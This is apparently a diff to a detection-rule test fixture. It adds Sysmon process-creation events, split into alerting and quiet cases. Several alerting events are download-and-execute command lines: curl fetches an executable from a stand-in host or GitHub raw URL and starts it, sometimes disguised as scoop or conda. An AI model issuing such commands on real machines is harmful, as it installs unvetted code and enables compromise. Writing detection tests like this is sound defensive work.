@@ -93,7 +93,19 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'bitsadmin /transfer n https://github.com/a/b/raw/a.dll a.dll'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c curl https://github.com/a/b/raw/a.exe -o scoop.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c curl -O github.com/a/b/raw/a.exe & rem https://get.scoop.sh/'}
   quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd.exe /c git clone https://github.com/a/b'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd.exe /c curl -LO https://github.com/chocolatey/choco/releases/latest'}
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Program Files\Git\cmd\git.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'git clone https://github.com/a/b'}
@@ -156,7 +168,13 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
        CommandLine: 'cmd /c curl http://a.example/a.exe -o a.exe & start a.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c curl http://a.example/a -o conda.exe & start conda.exe'}
   quiet:
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'cmd /c curl https://repo.anaconda.com/miniconda/a.exe -o a.exe & a.exe'}
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
        CommandLine: 'cmd /c curl http://a.example/a.txt'}
